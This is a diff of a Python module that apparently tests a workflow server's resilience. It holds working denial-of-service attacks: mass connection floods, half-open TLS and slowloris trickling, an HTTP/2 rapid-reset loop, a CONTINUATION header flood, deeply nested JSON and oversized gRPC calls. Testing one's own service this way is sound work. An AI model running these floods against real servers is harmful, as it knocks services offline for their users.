@@ -1,4 +1,7 @@
-"""The attacks. `python -m flood.attacks NAME ADDRESS AUTHORITY TOKEN` makes one, in a process that yields to all others."""
+"""The attacks. `python -m flood.attacks NAME ADDRESS AUTHORITY TOKEN` makes one, in a process that yields to all others.
+
+It prints what it has done. It fails if it could not do all of that.
+"""
 
 import asyncio
 import collections
@@ -10,46 +13,63 @@ import socket
 import ssl
 import struct
 import sys
+import time
 
 CONNECTIONS = 20_000
+# With whole handshakes, which cost the attacker as much as the node. More than a port has places.
+HANDSHAKES = 10_000
 RESETS = 100_000
 LARGE_CALLS = 200
-# So many connections are made at once.
-AT_ONCE = 16
-PATIENCE_SECONDS = 20
-PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
-HEADERS, RST_STREAM, SETTINGS = 1, 3, 4
+# So many connections are in the making at once.
+AT_ONCE = 64
+# So long all stay open behind the last one.
+HOLD_SECONDS = 5
+PATIENCE_SECONDS = 60
+HEADERS, RST_STREAM, SETTINGS, PING, CONTINUATION = 1, 3, 4, 6, 9
 END_HEADERS, CANCEL = 4, 8
+FRAME_BYTES = 16_384
+# From HPACK's static table: POST, https and the path /; and `accept-encoding: gzip, deflate` in one byte.
+REQUEST, FIELD = b"\x83\x87\x84", b"\x90"
+
+
+def frame(kind, flags, stream, payload):
+    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload
+
+
+PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS, 0, 0, b"")
 
 
 class Target:
     def __init__(self, address, authority, token):
         self.address, self.authority, self.token = address, authority, token
-        self.tls = ssl.create_default_context(cafile=authority)
+        self.tls = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
+        self.tls.check_hostname, self.tls.verify_mode = False, ssl.CERT_NONE
 
-    async def connect(self, tls=None):
-        host, port = self.address.split(":")
-        return await asyncio.wait_for(asyncio.open_connection(host, port, ssl=tls), PATIENCE_SECONDS)
+    def connect(self, tls=False):
+        connection = socket.create_connection(self.address.split(":"), PATIENCE_SECONDS)
+        return self.tls.wrap_socket(connection) if tls else connection
 
-    async def many(self, says, tls=None):
-        """Keeps as many of the connections open as this process may. Those of asyncio would take gigabytes."""
-        kept = collections.deque(maxlen=resource.getrlimit(resource.RLIMIT_NOFILE)[0] - 10 * AT_ONCE)
-        host, port = self.address.split(":")
+    def many(self, says, later=b"", tls=False, count=CONNECTIONS):
+        """Keeps as many of the connections open as this process may. Each then says a byte of `later` a second."""
+        kept = collections.deque(maxlen=resource.getrlimit(resource.RLIMIT_NOFILE)[0] - 2 * AT_ONCE)
 
         def one(_):
-            with contextlib.suppress(OSError):
-                connection = socket.create_connection((host, port), PATIENCE_SECONDS)
-                connection = tls.wrap_socket(connection, server_hostname=host) if tls else connection
-                connection.sendall(says)
-                kept.append(connection)
-                return True
+            connection = self.connect(tls)
+            connection.setblocking(False)
+            say(connection, says)
+            kept.append(connection)
 
+        begun = time.monotonic()
         with concurrent.futures.ThreadPoolExecutor(AT_ONCE) as threads:
-            made = list(threads.map(one, range(CONNECTIONS))).count(True)
-        if made < CONNECTIONS // 2:
-            sys.exit(f"only {made} connections were made")
+            list(threads.map(one, range(count)))
+        took = time.monotonic() - begun
+        for second in range(HOLD_SECONDS):
+            for connection in kept if later else ():
+                say(connection, later[second : second + 1])
+            time.sleep(1)
+        return f"{count} connections in {took:.0f} s"
 
-    async def calls(self, count, metadata=(), **fields):
+    async def calls(self, metadata=(), **fields):
         from harness import wire
         from harness.wire import grpc
 
@@ -57,71 +77,106 @@ class Target:
         path, request, _ = wire.METHODS.by_name["StartWorkflowExecution"]
         fields |= {"namespace": "default", "workflow_type": {"name": "T"}, "task_queue": {"name": "large"}}
         metadata = (("authorization", f"Bearer {self.token}"), *metadata)
+        messages = [request(workflow_id=os.urandom(8).hex(), **fields).SerializeToString() for _ in range(LARGE_CALLS)]
         async with grpc.aio.secure_channel(self.address, credentials) as channel:
-            messages = (request(workflow_id=os.urandom(8).hex(), **fields).SerializeToString() for _ in range(count))
             calls = [channel.unary_unary(path)(it, metadata=metadata, timeout=100) for it in messages]
-            await asyncio.gather(*calls, return_exceptions=True)
+            return answers([(await it.code()).name for it in calls], "OK", "RESOURCE_EXHAUSTED")
 
 
-def frame(kind, flags, stream, payload):
-    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload
+def say(connection, what):
+    """As much as the node takes, if it has not closed the connection."""
+    with contextlib.suppress(OSError):
+        connection.send(what)
+
+
+def answers(found, *expected):
+    shown = ", ".join(f"{count} {answer}" for answer, count in collections.Counter(found).most_common())
+    if expected[0] not in found or set(found) - set(expected):
+        sys.exit(f"answers: {shown}")
+    return shown
 
 
 def client_hello(target):
     said = ssl.MemoryBIO()
     with contextlib.suppress(ssl.SSLWantReadError):
-        target.tls.wrap_bio(ssl.MemoryBIO(), said, server_hostname="localhost").do_handshake()
+        target.tls.wrap_bio(ssl.MemoryBIO(), said).do_handshake()
     return said.read()
 
 
-async def silent(target):
-    await target.many(b"")
+def silent(target):
+    return target.many(b"")
 
 
-async def garbage(target):
-    await target.many(b"\x16" + os.urandom(500))
+def garbage(target):
+    return target.many(b"\x16" + os.urandom(500))
 
 
-async def half_open(target):
+def half_open(target):
     """Each costs the node a key exchange and a signature, and the attacker nothing."""
-    await target.many(client_hello(target))
+    return target.many(client_hello(target))
 
 
-async def slow(target):
-    await target.many(PREFACE[:10], target.tls)
+def slow(target):
+    hello = client_hello(target)
+    return target.many(hello[:10], later=hello[10:])
 
 
-async def resets(target):
-    # POST, https and the path / from HPACK's static table.
-    begun = [frame(HEADERS, END_HEADERS, it, b"\x83\x87\x84") for it in range(1, 2_000, 2)]
-    ended = [frame(RST_STREAM, 0, it, struct.pack(">I", CANCEL)) for it in range(1, 2_000, 2)]
-    said = PREFACE + frame(SETTINGS, 0, 0, b"") + b"".join(map(bytes.__add__, begun, ended))
-    for _ in range(RESETS // len(begun)):
-        with contextlib.suppress(OSError, asyncio.TimeoutError):
-            reader, writer = await target.connect(target.tls)
-            writer.write(said)
-            await asyncio.wait_for(reader.read(), 0.1)
+def idle(target):
+    """Each says all that a client says before its first call."""
+    return target.many(PREFACE, tls=True, count=HANDSHAKES)
 
 
-async def deep_json(target):
+def endless_header(target):
+    """Each byte is a field that the node must remember."""
+    begun = frame(HEADERS, 0, 1, REQUEST + FIELD * 8_000)
+    return target.many(PREFACE + begun + frame(CONTINUATION, 0, 1, FIELD * FRAME_BYTES), tls=True, count=HANDSHAKES)
+
+
+def resets(target):
+    """Counts those behind which the node has answered a ping. It may close a connection for them, and they come again."""
+    at_once, ping = 100, frame(PING, 0, 0, b"sentinel")
+    arrived = connections = 0
+    while arrived < RESETS:
+        if (connections := connections + 1) > RESETS // at_once:
+            sys.exit(f"only {arrived} resets have arrived")
+        with contextlib.suppress(ConnectionError, ssl.SSLError, EOFError), target.connect(tls=True) as connection:
+            connection.sendall(PREFACE)
+            for first in range(1, 2 * (RESETS - arrived), 2 * at_once):
+                streams = range(first, first + 2 * at_once, 2)
+                cancel = struct.pack(">I", CANCEL)
+                said = (frame(HEADERS, END_HEADERS, it, REQUEST) + frame(RST_STREAM, 0, it, cancel) for it in streams)
+                connection.sendall(b"".join(said) + ping)
+                heard = b""
+                while b"sentinel" not in heard:
+                    if not (more := connection.recv(65_536)):
+                        raise EOFError
+                    heard += more
+                arrived += at_once
+    return f"{arrived} resets on {connections} connections"
+
+
+def deep_json(target):
     body = b'{"input":' + b"[" * 1_000_000
     head = f"POST /api/v1/namespaces/default/workflows/w HTTP/1.1\r\nhost: localhost\r\ncontent-length: {len(body)}\r\n"
-    for _ in range(LARGE_CALLS):
-        reader, writer = await target.connect(target.tls)
-        writer.write(f"{head}authorization: Bearer {target.token}\r\n\r\n".encode() + body)
-        await reader.readline()
-        writer.close()
+
+    def status(_):
+        with target.connect(tls=True) as connection:
+            connection.sendall(f"{head}authorization: Bearer {target.token}\r\n\r\n".encode() + body)
+            return connection.recv(100).split()[1].decode()
+
+    with concurrent.futures.ThreadPoolExecutor(AT_ONCE) as threads:
+        return answers(list(threads.map(status, range(LARGE_CALLS))), "400")
 
 
-async def large_metadata(target):
-    await target.calls(LARGE_CALLS, [("baggage", "x" * 2_000_000)])
+def large_metadata(target):
+    return asyncio.run(target.calls([("baggage", "x" * 2_000_000)]))
 
 
-async def large_calls(target):
-    await target.calls(LARGE_CALLS, input={"payloads": [{"data": os.urandom(2_000_000)}]})
+def large_calls(target):
+    return asyncio.run(target.calls(input={"payloads": [{"data": os.urandom(2_000_000)}]}))
 
 
 if __name__ == "__main__":
     os.sched_setscheduler(0, os.SCHED_IDLE, os.sched_param(0))
     resource.setrlimit(resource.RLIMIT_NOFILE, [resource.getrlimit(resource.RLIMIT_NOFILE)[1]] * 2)
-    asyncio.run(globals()[sys.argv[1]](Target(*sys.argv[2:])))
+    print(globals()[sys.argv[1]](Target(*sys.argv[2:])))
